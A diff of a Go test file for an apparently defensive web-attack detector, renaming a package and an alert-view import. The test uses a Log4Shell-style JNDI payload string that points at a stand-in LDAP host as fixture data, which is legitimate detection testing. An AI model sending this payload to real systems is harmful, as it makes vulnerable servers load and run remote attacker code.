@@ -1,4 +1,4 @@
-package feed
+package grouping
 
 import (
 	"net/url"
@@ -7,7 +7,7 @@ import (
 	"fengsui/analyze/alert"
 	"fengsui/analyze/webattack"
 	"fengsui/capture/event"
-	"fengsui/node/api"
+	"fengsui/node/api/alertview"
 )
 
 // The payload is read from the words of the detector, so this fails when they change.
@@ -15,7 +15,7 @@ func TestAGroupKeepsThePayloadOfAWebAttack(t *testing.T) {
 	const payload = "${jndi:ldap://198.51.100.7:1389/a}"
 	var got string
 	judge := webattack.New(nil).NewJudge(func(a *alert.Alert) {
-		got = PartialGroup(&api.Alert{Detector: a.Detector, Metadata: a.Metadata}).Payload
+		got = FromAlert(&alertview.Alert{Detector: a.Detector, Metadata: a.Metadata}).Payload
 	})
 	e := &event.Event{}
 	e.Class = event.ClassLog
